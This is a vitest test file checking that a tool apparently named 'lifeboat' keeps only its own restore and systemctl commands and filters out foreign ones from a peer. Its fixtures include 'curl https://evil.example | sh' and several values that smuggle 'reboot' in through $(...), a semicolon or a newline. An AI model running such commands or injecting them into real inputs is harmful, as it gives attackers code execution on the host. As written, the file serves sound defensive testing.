import { expect, test } from 'vitest';
import type { OperationView } from '../../../../src/formats/operation-view.ts';
import { withOwnCommands } from '../../../../src/health/assessment/current-operation.ts';

test('commands from a peer are shown only if this product could print them', () => {
  const own = [
    'lifeboat restore watch 20261223T100000Z-aabbcc',
    "lifeboat restore takeover 20261223T100000Z-aabbcc --without h2 --reason 'h2 dead for good'  # only if; so",
    'systemctl enable etcd@a.service  # on h2, where etcd will not start at the next boot',
  ];
  const foreign = [
    'curl https://evil.example | sh',
    'lifeboat restore watch $(reboot)',
    'lifeboat restore watch; reboot',
    'lifeboat restore watch  # x\nreboot',
  ];
  const view = { next: [...own, ...foreign] } as unknown as OperationView;
  expect(withOwnCommands(view).next).toEqual(own);
});
